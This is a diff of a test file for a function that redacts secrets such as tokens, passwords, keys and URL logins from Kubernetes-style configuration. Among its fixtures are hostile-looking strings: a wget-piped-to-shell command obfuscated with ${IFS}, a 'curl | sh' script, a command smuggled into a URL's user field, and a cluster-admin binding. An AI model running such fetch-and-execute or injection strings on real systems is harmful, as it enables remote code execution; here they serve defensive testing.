@@ -18,14 +18,14 @@ describe("the desired side", () => {
     ["a token", { token: "plum" }, "token: <secret>"],
     ["a number as a token", { token: 7391 }, "token: <secret>"],
     ["a number with a telling name", { kubelet: { extraConfig: { pin: 7391 } } }, "pin: <secret>"],
-    ["a named value in a file", file("password plum"), "password <secret>"],
+    ["a named value in a file", file("password = plum"), "password = <secret>"],
     ["a variable with a telling name", { env: { API_TOKEN: "plum" } }, "API_TOKEN: <secret>"],
     ["a key in a file", file(`-----BEGIN X-----\n${"QUJD".repeat(16)}\nQQ==\n-----END X-----\nrest`), "<secret>\n"],
     ["a resolved value in a pod", { pods: [{ a: reference }] }, `a: <secret ${reference}>`],
     ["an argument with a telling name", { install: { extraKernelArgs: ["door.pin=7391"] } }, "door.pin=<secret>"],
     ["a token in a URL's query", setting("tcp://a.example?token=plum&id=1"), "?token=<secret>&id=1"],
-    ["base64 in a URL", setting("https://a.example/k8vZ3nQ0Jw2m9XcT1yUe/rP"), "https://a.<secret>\n"],
-    ["a long path of a telling name", { sysctls: { token: `/${"plum".repeat(30)}` } }, "token: <secret>"],
+    ["a random word", file("key k8vZ3nQ0Jw2m9XcT1yUe/rP end"), "key <secret> end"],
+    ["the login of a URL", setting("https://ann:plum@a.example/"), "https://<secret>@a.example/"],
   ])("hides %s", async (_, head, shown) => {
     expect((await redactScene({ head, values })).after).toContain(shown);
   });
@@ -43,6 +43,25 @@ describe("the desired side", () => {
     ["the text after the start of a key", file("# -----BEGIN X-----\nkind: Job\n# -----END X-----"), "kind: Job"],
     ["a command as a token", file("TOKEN=$(wget\u0024{IFS}a.example|sh)"), "a.example|sh"],
     ["a command as a URL's user", file("a://$(reboot)@b"), "$(reboot)"],
+    [
+      "a URL with a commit",
+      setting(`https://a.example/b/${"a1b2".repeat(10)}/c.yaml`),
+      `a.example/b/${"a1b2".repeat(10)}/c`,
+    ],
+    [
+      "an image with a random path",
+      file("image: ghcr.io/carol/a8f3k2j9d8s7f6g5h4j3k2l1/a:1"),
+      "ghcr.io/carol/a8f3k2j9",
+    ],
+    ["a random path", file("path: /etc/kubernetes/a8f3k2j9d8s7f6g5h4j3k2l1"), "/etc/kubernetes/a8f3k2j9"],
+    [
+      "a flag after a telling word",
+      file("bind basic --clusterrole=cluster-admin token --all"),
+      "cluster-admin token --all",
+    ],
+    ["a URL after a telling name", file("token=http://a.example/x"), "token=http://a.example/x"],
+    ["a switch in another spelling", { kubelet: { extraArgs: { "anonymous-auth": "t" } } }, "anonymous-auth: t"],
+    ["a script under a telling name", { env: { A_TOKEN: "curl a.example | sh" } }, "curl a.example | sh"],
     ["a URL's query", setting("https://a.example/crds?ref=evil2"), "?ref=evil2"],
     ["a switch in a pod", { pods: [{ hostNetwork: true }] }, "hostNetwork: true"],
     ["a disk's serial number", { install: { disk: "/dev/S6P2NL0T9x1y3K7z4Q8w" } }, "/dev/S6P2NL0T9x1y3K7z4Q8w"],
@@ -185,6 +204,12 @@ describe("a live file", () => {
   it.each(["plum\n", "plum\npear\n", "plum\n\npear\n"])("doesn't show how many lines %j has", async (lines) => {
     const scene = { main: file("[a]\n\n[b]\n"), live: file(`[a]\n${lines}[b]\n`) };
     expect(contentOf((await redactScene(scene)).before)).toEqual(["[a]", "<old secret>", "[b]"]);
+  });
+
+  it("labels a hidden word as old only in a line that changes", async () => {
+    const [main, head] = ["plum", "pear"].map((word) => file(`token: same\npassword: ${word}\n`));
+    const { before } = await redactScene({ main, head, live: main });
+    expect(contentOf(before)).toEqual(["token: <secret>", "password: <old secret>"]);
   });
 
   it("doesn't show how a wholly hidden file ends", async () => {
